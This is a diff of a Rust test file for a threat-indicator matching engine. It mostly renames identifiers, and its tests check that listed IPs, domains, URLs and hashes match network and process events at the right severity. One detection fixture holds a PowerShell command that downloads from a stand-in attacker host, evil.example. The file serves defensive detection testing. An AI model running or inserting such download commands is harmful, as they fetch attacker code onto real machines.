@@ -1,12 +1,12 @@
 use super::*;
-use crate::{Builder, Indicator, read};
+use crate::{Indicator, IndicatorSetBuilder, read};
+use domain::event::{Authentication, ConnState, Dns, Flow, Http, Origin, Tls};
+use domain::{Endpoint, Timestamp};
 use proptest::prelude::*;
-use threat::event::{Authentication, ConnState, Dns, Flow, Http, Origin, Tls};
-use threat::{Endpoint, Timestamp};
 
-fn set(list: &str) -> Set {
-    let mut builder = Builder::default();
-    builder.list("feed");
+fn set(list: &str) -> IndicatorSet {
+    let mut builder = IndicatorSetBuilder::default();
+    builder.start_list("feed");
     read(list.as_bytes(), &mut |indicator: Indicator| builder.add(indicator)).unwrap();
     builder.build()
 }
@@ -23,14 +23,14 @@ fn flow(state: ConnState) -> Body {
     Body::Flow(Flow { state, ..Flow::default() })
 }
 
-fn told(set: &Set, event: &Event) -> Vec<(String, Severity)> {
+fn hit_titles(set: &IndicatorSet, event: &Event) -> Vec<(String, Severity)> {
     set.hits(event).0.into_iter().map(|hit| (hit.title.to_string(), hit.severity)).collect()
 }
 
 #[test]
-fn an_answer_from_a_bad_address_is_worse_than_its_knocking() {
+fn outbound_connection_is_more_severe_than_inbound() {
     let set = set("203.0.113.0/24\n2a00::9\n");
-    let titles = |src, dst, state| told(&set, &event(src, dst, flow(state)));
+    let titles = |src, dst, state| hit_titles(&set, &event(src, dst, flow(state)));
     let one = |title: &str, severity| vec![(title.to_owned(), severity)];
     assert_eq!(
         titles("10.0.0.5", "203.0.113.7", ConnState::SF),
@@ -45,20 +45,20 @@ fn an_answer_from_a_bad_address_is_worse_than_its_knocking() {
         one("Contact from listed address 203.0.113.0/24 (feed)", Severity::Informational)
     );
     assert!(titles("10.0.0.5", "203.0.114.7", ConnState::SF).is_empty());
-    let logon = Authentication { outcome: Outcome::Success, ..Authentication::default() };
+    let logon = Authentication { outcome: AuthOutcome::Success, ..Authentication::default() };
     let logon = event("203.0.113.7", "10.0.0.5", Body::Authentication(Box::new(logon)));
-    assert_eq!(told(&set, &logon)[0].1, Severity::High);
+    assert_eq!(hit_titles(&set, &logon)[0].1, Severity::High);
 }
 
 #[test]
-fn names_urls_and_files_are_found_where_events_hold_them() {
+fn domains_urls_and_hashes_match_event_fields() {
     let (md5, sha1) = ("a".repeat(32), "b".repeat(40));
     let list = format!(
         "evil.example\nhttp://Good.example:8080/bad?x=1\nhttp://c.example/d\n{md5}\n{sha1}\n\
          203.0.113.9"
     );
     let set = set(&list);
-    let found = |body| told(&set, &event("10.0.0.5", "198.51.100.1", body));
+    let found = |body| hit_titles(&set, &event("10.0.0.5", "198.51.100.1", body));
     let dns = |query: &str, answer: &str| {
         let (query, answers) = (Some(query.into()), vec![answer.into()]);
         Body::Dns(Box::new(Dns { query, answers, ..Dns::default() }))
@@ -94,17 +94,17 @@ fn names_urls_and_files_are_found_where_events_hold_them() {
     record.extra.push(("Hashes".into(), Value::Text(hashes.into())));
     record.extra.push(("EventID".into(), Value::Int(1)));
     assert_eq!(
-        told(&set, &record),
+        hit_titles(&set, &record),
         [(format!("Listed file run {sha1} (feed)"), Severity::Critical)]
     );
     record.extra.clear();
     let command = "powershell -c \"iwr http://evil.example/a; ping 203.0.113.9.\"";
     record.extra.push(("CommandLine".into(), Value::Text(command.into())));
-    assert_eq!(told(&set, &record).len(), 2);
+    assert_eq!(hit_titles(&set, &record).len(), 2);
 }
 
 #[test]
-fn times_confidence_and_and_are_respected() {
+fn validity_confidence_and_conjunctions_apply() {
     let bundle = r#"{"objects":[
       {"type":"indicator","pattern":"[ipv4-addr:value = '203.0.113.1']",
        "valid_until":"1970-01-01T00:00:01Z"},
@@ -113,12 +113,12 @@ fn times_confidence_and_and_are_respected() {
        "pattern":"[ipv4-addr:value = '203.0.113.3' AND domain-name:value = 'a.example']"}]}"#;
     let set = set(bundle);
     let to = |dst| event("10.0.0.5", dst, flow(ConnState::SF));
-    assert!(told(&set, &to("203.0.113.1")).is_empty());
-    assert_eq!(told(&set, &to("203.0.113.2"))[0].1, Severity::Medium);
-    assert!(told(&set, &to("203.0.113.3")).is_empty());
+    assert!(hit_titles(&set, &to("203.0.113.1")).is_empty());
+    assert_eq!(hit_titles(&set, &to("203.0.113.2"))[0].1, Severity::Medium);
+    assert!(hit_titles(&set, &to("203.0.113.3")).is_empty());
     let tls = Tls { server_name: Some("a.example".into()), ..Tls::default() };
     let both = event("10.0.0.5", "203.0.113.3", Body::Tls(Box::new(tls)));
-    assert_eq!(told(&set, &both).len(), 2);
+    assert_eq!(hit_titles(&set, &both).len(), 2);
 }
 
 proptest! {
@@ -126,12 +126,12 @@ proptest! {
     #[test]
     fn exactly_the_listed_addresses_are_found(
         listed in prop::collection::btree_set(0u32..5_000, 1..400),
-        asked in 0u32..5_000,
+        queried in 0u32..5_000,
     ) {
         let address = |n: u32| format!("203.{}.{}.7", n / 256, n % 256);
         let list: Vec<String> = listed.iter().map(|n| address(*n)).collect();
-        let event = event("10.0.0.5", &address(asked), flow(ConnState::SF));
+        let event = event("10.0.0.5", &address(queried), flow(ConnState::SF));
         let found = set(&list.join("\n")).hits(&event).0.len();
-        prop_assert_eq!(found, usize::from(listed.contains(&asked)));
+        prop_assert_eq!(found, usize::from(listed.contains(&queried)));
     }
 }
